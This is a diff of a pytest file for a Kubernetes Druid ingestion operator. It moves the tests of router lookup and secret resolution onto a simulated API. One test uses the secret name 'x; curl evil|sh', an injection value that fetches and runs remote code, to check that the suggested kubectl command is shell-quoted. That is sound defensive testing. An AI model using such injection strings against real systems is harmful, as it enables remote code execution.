@@ -2,14 +2,11 @@
 
 from __future__ import annotations
 
-from dataclasses import replace
 from typing import Any
 
 import pytest
 
-from hooks.clients import Secret
 from hooks.clients.druid.values import BasicAuth, Router
-from hooks.core import manifests
 from hooks.core.errors import Unavailable
 from hooks.core.manifests import Manifest
 from hooks.ingestion.connection import router, secrets
@@ -17,7 +14,9 @@ from hooks.ingestion.connection.secrets import ResolvedConnection
 from hooks.ingestion.reasons import Fault
 from hooks.ingestion.spec.model import Auth, Connection, Owner, Reference, Tls
 from hooks_demo.druid.server import Behaviour, User
-from tests.support.druid.environment import BATCH, B, FakeKubernetes, IngestionEnvironment
+from tests.support import kubernetes as simulated
+from tests.support.druid.environment import BATCH, B, IngestionEnvironment
+from tests.support.kubernetes import SimulatedApi
 from tests.support.tables import rows
 
 HOSTS = frozenset({"druid.example.org", "10.0.0.9:8088", "router.team-a.svc:5"})
@@ -33,6 +32,8 @@ def login(namespace: str = "", name: str = "login", user: str = "", word: str = 
 def service(name: str = "router", **changes: Any) -> Manifest:
     labels = {"druid_cr": "tiny", "component": "router"}
     return {
+        "apiVersion": "v1",
+        "kind": "Service",
         "metadata": {"name": name, "namespace": "team-a", "labels": labels},
         "spec": {
             "clusterIP": "10.0.0.1",
@@ -45,8 +46,7 @@ def service(name: str = "router", **changes: Any) -> Manifest:
 
 def url(*services: Manifest, tls: bool = False) -> str | Fault:
     related = {"Service.v1": {f"team-a/{number}": one for number, one in enumerate(services)}}
-    by_name = {manifests.name(one): one for one in services}
-    kubernetes = FakeKubernetes(find=lambda _plural, name: by_name.get(name))
+    kubernetes = SimulatedApi(*services).client()
     connection = Connection(druid_cluster="tiny", tls=Tls() if tls else None)
     found = router.find(related, kubernetes, "team-a", connection, HOSTS)
     return found if isinstance(found, Fault) else found.url
@@ -168,37 +168,40 @@ def test_unlisted_service_without_selector_is_not_allowed(
 def test_service_in_request_must_match_live_service() -> None:
     related = {"Service.v1": {"team-a/router": service()}}
     connection = Connection(druid_cluster="tiny")
-    for existing in (None, service() | {"metadata": {"name": "router", "namespace": "team-a"}}):
-        kubernetes = FakeKubernetes(find=lambda _plural, _name, existing=existing: existing)  # type: ignore[misc]  # bound in a loop
+    for existing in ([], [service() | {"metadata": {"name": "router", "namespace": "team-a"}}]):
+        kubernetes = SimulatedApi(*existing).client()
         found = router.find(related, kubernetes, "team-a", connection, ())
         assert isinstance(found, Fault)
         assert found.reason == "RouterNotFound"
 
 
-def secret(name: str = "login", allowed: str = "", **data: bytes) -> Secret:
-    return Secret(name, "uid-1", None, data, "7", {secrets.ALLOWED: allowed})
+def secret(
+    name: str = "login", allowed: str = "", namespace: str = "team-a", **data: bytes
+) -> Manifest:
+    annotations = {secrets.ALLOWED: allowed}
+    return simulated.secret(namespace, name, data, uid="uid-1", annotations=annotations)
 
 
 def find(
-    kubernetes: FakeKubernetes,
+    kubernetes: SimulatedApi,
     *,
     auth: Auth | None = login(),  # noqa: B008  it is frozen
     tls: Tls | None = None,
     **changes: Any,
 ) -> ResolvedConnection | Fault:
     related = {"Service.v1": {"team-a/router": service()}}
-    kubernetes.objects["services", "router"] = service(**changes)
+    kubernetes.cluster.load(service(**changes))
     connection = Connection(druid_cluster="tiny", auth=auth, tls=tls)
-    return secrets.find(OWNER, connection, related, kubernetes, HOSTS)
+    return secrets.find(OWNER, connection, related, kubernetes.client(), HOSTS)
 
 
 GOOD = secret(OperatorUserName=b"admin", OperatorPassword="p:äss\n".encode())
 
 
 def test_trailing_newline_is_stripped_from_credentials() -> None:
-    kubernetes = FakeKubernetes({("team-a", "login"): GOOD})
+    kubernetes = SimulatedApi(GOOD)
     expected = ResolvedConnection(
-        Router("http://router.team-a.svc:8088"), BasicAuth("admin", "p:äss"), secret="uid-1@7"
+        Router("http://router.team-a.svc:8088"), BasicAuth("admin", "p:äss"), secret="uid-1@1"
     )
     assert find(kubernetes) == expected
 
@@ -206,8 +209,8 @@ def test_trailing_newline_is_stripped_from_credentials() -> None:
 @pytest.mark.parametrize("namespace", ["team-a", "shared"])
 @pytest.mark.parametrize("allowed", ["team-a", "team-a/load", "team-b, team-a/load"])
 def test_secret_is_used_when_annotation_allows_ingestion(namespace: str, allowed: str) -> None:
-    lent = secret(allowed=allowed, user=b"u", word=b"w")
-    kubernetes = FakeKubernetes({(namespace, "login"): lent})
+    lent = secret(allowed=allowed, namespace=namespace, user=b"u", word=b"w")
+    kubernetes = SimulatedApi(lent)
     found = find(kubernetes, auth=login(namespace, user="user", word="word"))
     assert isinstance(found, ResolvedConnection)
     assert found.credentials == BasicAuth("u", "w")
@@ -223,36 +226,36 @@ def test_secret_is_used_when_annotation_allows_ingestion(namespace: str, allowed
     ],
 )
 def test_disallowed_secret_reveals_neither_existence_nor_keys(auth: Auth, allowed: str) -> None:
-    where = (auth.secret_ref.namespace, "login")
+    namespace = auth.secret_ref.namespace
     data = {"user": b"u", "word": b"w", "OperatorUserName": b"u", "OperatorPassword": b"p"}
     faults = [
-        find(FakeKubernetes(existing), auth=auth)
+        find(SimulatedApi(*existing), auth=auth)
         for existing in (
-            {},
-            {where: secret(allowed=allowed)},
-            {where: replace(secret(allowed=allowed), data=data)},
+            [],
+            [secret("login", allowed, namespace)],
+            [secret("login", allowed, namespace, **data)],
         )
     ]
     assert faults[0] == faults[1] == faults[2]
     assert isinstance(faults[0], Fault)
     assert faults[0].reason == "SecretNotAllowed"
     assert faults[0].message.endswith(
-        f"kubectl -n {where[0]} annotate secret login"
+        f"kubectl -n {namespace} annotate secret login"
         " druid.apache.org/allowed-ingestions=team-a/load"
     )
 
 
 def test_suggested_command_shell_quotes_secret_name() -> None:
-    found = find(FakeKubernetes(), auth=login("other", "x; curl evil|sh"))
+    found = find(SimulatedApi(), auth=login("other", "x; curl evil|sh"))
     assert isinstance(found, Fault)
     assert "annotate secret 'x; curl evil|sh' druid" in found.message
 
 
 def test_secret_without_druid_keys_is_reported_as_not_found() -> None:
-    missing = find(FakeKubernetes())
+    missing = find(SimulatedApi())
     assert isinstance(missing, Fault)
     assert missing.reason == "SecretNotFound"
-    assert find(FakeKubernetes({("team-a", "login"): secret(token=b"t")})) == missing
+    assert find(SimulatedApi(secret(token=b"t"))) == missing
 
 
 @pytest.mark.parametrize(
@@ -269,17 +272,17 @@ def test_credentials_for_external_router_require_verified_tls(
     ports_: list[Manifest],
     goes: bool,  # noqa: FBT001
 ) -> None:
-    kubernetes = FakeKubernetes({("team-a", "login"): GOOD})
+    kubernetes = SimulatedApi(GOOD)
     found = find(
         kubernetes, tls=tls, type="ExternalName", externalName="druid.example.org", ports=ports_
     )
     assert isinstance(found, ResolvedConnection) is goes
-    assert kubernetes.reads == ["team-a/login"] * goes
+    assert kubernetes.secrets_read() == ["team-a/login"] * goes
 
 
 def test_trailing_dot_changes_only_how_the_host_is_resolved() -> None:
     relative, absolute = (
-        find(FakeKubernetes(), auth=None, type="ExternalName", externalName=name)
+        find(SimulatedApi(), auth=None, type="ExternalName", externalName=name)
         for name in ("druid.example.org", "druid.example.org.")
     )
     assert relative.router.connect_url == "http://druid.example.org:8088"
@@ -288,56 +291,52 @@ def test_trailing_dot_changes_only_how_the_host_is_resolved() -> None:
 
 
 def test_no_secret_is_read_without_auth() -> None:
-    kubernetes = FakeKubernetes()
+    kubernetes = SimulatedApi()
     assert find(kubernetes, auth=None) == ResolvedConnection(
         Router("http://router.team-a.svc:8088")
     )
-    assert kubernetes.reads == []
+    assert kubernetes.secrets_read() == []
 
 
 @rows(
     ("existing", "reason", "words"),
     {
-        "no Secret": ({}, "SecretNotFound", "team-a/login"),
+        "no Secret": ([], "SecretNotFound", "team-a/login"),
         "no password": (
-            {("team-a", "login"): secret(OperatorUserName=b"u")},
+            [secret(OperatorUserName=b"u")],
             "SecretNotFound",
             "with OperatorUserName and OperatorPassword",
         ),
         "empty user name": (
-            {("team-a", "login"): secret(OperatorUserName=b"", OperatorPassword=b"p")},
+            [secret(OperatorUserName=b"", OperatorPassword=b"p")],
             "SecretKeyMissing",
             "'OperatorUserName'",
         ),
         "a colon in the user name": (
-            {("team-a", "login"): secret(OperatorUserName=b"a:b", OperatorPassword=b"p")},
+            [secret(OperatorUserName=b"a:b", OperatorPassword=b"p")],
             "SecretKeyMissing",
             "'OperatorUserName'",
         ),
         "not UTF-8": (
-            {("team-a", "login"): secret(OperatorUserName=b"u", OperatorPassword=b"\xff")},
+            [secret(OperatorUserName=b"u", OperatorPassword=b"\xff")],
             "SecretKeyMissing",
             "'OperatorPassword'",
         ),
     },
 )
 def test_unusable_credentials_report_cause(
-    existing: dict[tuple[str, str], Secret], reason: str, words: str
+    existing: list[Manifest], reason: str, words: str
 ) -> None:
-    found = find(FakeKubernetes(existing))
+    found = find(SimulatedApi(*existing))
     assert isinstance(found, Fault)
     assert found.reason == reason
     assert words in found.message
 
 
 def test_ca_and_client_certificate_are_read_from_own_namespace() -> None:
-    kubernetes = FakeKubernetes(
-        {
-            ("team-a", "ca"): Secret("ca", "1", None, {"ca.crt": b"CA"}),
-            ("team-a", "me"): replace(
-                secret("me", "team-a"), data={"tls.crt": b"C", "tls.key": b"K"}
-            ),
-        }
+    kubernetes = SimulatedApi(
+        secret("ca", **{"ca.crt": b"CA"}),
+        secret("me", "team-a", **{"tls.crt": b"C", "tls.key": b"K"}),
     )
     found = find(
         kubernetes,
@@ -350,9 +349,7 @@ def test_ca_and_client_certificate_are_read_from_own_namespace() -> None:
 
 
 def test_missing_certificate_key_is_reported() -> None:
-    kubernetes = FakeKubernetes(
-        {("team-a", "me"): replace(secret("me", "team-a"), data={"tls.crt": b"C"})}
-    )
+    kubernetes = SimulatedApi(secret("me", "team-a", **{"tls.crt": b"C"}))
     found = find(kubernetes, auth=None, tls=Tls(client_cert_secret_ref=ME))
     assert isinstance(found, Fault)
     assert found.reason == "SecretKeyMissing"
@@ -360,10 +357,8 @@ def test_missing_certificate_key_is_reported() -> None:
 
 
 def test_client_certificate_secret_requires_annotation() -> None:
-    mine = replace(secret("me"), data={"tls.crt": b"C", "tls.key": b"K"})
-    found = find(
-        FakeKubernetes({("team-a", "me"): mine}), auth=None, tls=Tls(client_cert_secret_ref=ME)
-    )
+    mine = secret("me", **{"tls.crt": b"C", "tls.key": b"K"})
+    found = find(SimulatedApi(mine), auth=None, tls=Tls(client_cert_secret_ref=ME))
     assert isinstance(found, Fault)
     assert found.reason == "SecretNotAllowed"
 
